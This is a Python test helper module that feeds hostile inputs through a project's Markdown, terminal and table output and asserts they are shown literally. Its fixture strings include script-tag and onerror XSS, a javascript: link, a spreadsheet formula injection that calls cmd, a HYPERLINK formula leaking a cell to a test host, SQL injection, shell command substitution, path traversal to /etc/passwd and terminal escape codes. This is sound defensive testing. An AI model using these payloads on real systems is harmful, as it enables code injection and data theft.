"""Difficult texts, assertions that they have no effect where they are shown, and the `covers` decorator."""

from __future__ import annotations

import functools
import html
import re
import sys
import threading
import unicodedata
from collections.abc import Callable
from pathlib import Path
from typing import Any

from markdown_it import MarkdownIt

from tiering.model.text import one_line

ROOT = Path(__file__).resolve().parents[2]
SITE = "x.test"

TEXTS = {
    "markup": f'<img src="http://{SITE}/a" onerror="alert(1)"><script>alert(2)</script></td><b>b',
    "Markdown": f"[minutes](http://{SITE}) ![i](http://{SITE}/i) **b** `c` | d | [js](javascript:alert(3))",
    "links": f"http://{SITE} www.{SITE} me@{SITE} file:///etc/passwd",
    "line breaks": "one\n# two\r\nERROR three\u2028four\n\n    code\n```\n",
    "control characters": "\x1b]0;title\x07\x1b[31mred\x1b[2J\x08\x7f\x9b1m",
    "right to left": "\u202egnp.exe\u2066\u200f \u05d0\u05d1",
    "formula": f'=HYPERLINK("http://{SITE}/?"&A1,"pay")',
    "formula with a sign": "-2+3+cmd|' /C calc'!A0",
    "formula behind a tab": "\t@SUM(1+1)",
    "quotes": '\'; DROP TABLE x; --"\\" $1 %s %(a)s {0} {{a}} ${HOME} `id` $(id)',
    "terminal markup": "[/x] \\[bold]b [link=http://x.test]c[/link]",
    "paths": "../../etc/passwd?a=b&c=d+e%2f#f",
    "blanks": "  a  b ",
    "emoji and combining characters": "\U0001f469\u200d\U0001f4bb \U0001f1e8\U0001f1f3 e\u0301 Z\u0351\u036b\u0343",
    "very long": "\u9577" * 3000,
}
"""Texts that every store accepts. Any external input may look like these."""

NUL = "a\0b"
HALF = "a\udcffb"
"""A lone surrogate, as Python represents a file name in another encoding."""


def covers(*outputs: str) -> Callable[[Callable[..., None]], Callable[..., None]]:
    """Declare the outputs (`path:function`) that a test sends difficult text through; it fails if one did not run.

    `test_cover.py` reads these declarations, and fails for an output that none of them lists.
    """

    def decorate(test: Callable[..., None]) -> Callable[..., None]:
        @functools.wraps(test)
        def watched(*arguments: Any, **named: Any) -> None:
            missing = {str(ROOT / name) for name in outputs}

            def note(frame: Any, event: str, _: object) -> None:
                if event == "call":
                    missing.discard(f"{frame.f_code.co_filename}:{frame.f_code.co_name}")
                    if not missing:
                        sys.setprofile(None)  # it makes the test several times slower

            threading.setprofile(note)
            sys.setprofile(note)
            try:
                test(*arguments, **named)
            finally:
                sys.setprofile(None)
                threading.setprofile(None)  # type: ignore[arg-type]
            assert not missing, f"nothing went through {missing}"

        return watched

    return decorate


def acting(shown: str) -> set[str]:
    """List the characters that would affect a terminal, except line breaks and joiners."""
    return {c for c in shown if unicodedata.category(c) in ("Cc", "Cf", "Zl", "Zp")} - set("\n\u200c\u200d")


def squeezed(shown: str) -> str:
    """Remove the whitespace and rules that tables, wrapping and Markdown renderers insert."""
    return re.sub(r"[\s\u2500-\u257f]", "", shown)


def rendered(page: str) -> str:
    """Show Markdown as a browser would get it: HTML."""
    return MarkdownIt("commonmark").enable("table").enable("strikethrough").render(page)


def demand_harmless(page: str, *texts: str) -> None:
    """Assert that a Markdown page shows the texts literally, without markup."""
    shown = rendered(page)
    assert not re.search(r"<(img|a|script|b)\b", shown), shown[:2000]
    assert not acting(shown)
    prose = re.sub(r"`[^`\n]*`|^    .*$", "", page, flags=re.M)
    assert not re.search(rf"(https?://|www\.){SITE}", prose), (
        f"readers make links of these by themselves: {prose[:2000]}"
    )
    read = squeezed(html.unescape(re.sub(r"</?\w+[^>]*>", "", shown)))
    missing = [text for text in texts if squeezed(one_line(text)) not in read]
    assert not missing, f"{missing} are not in {read[:2000]}"
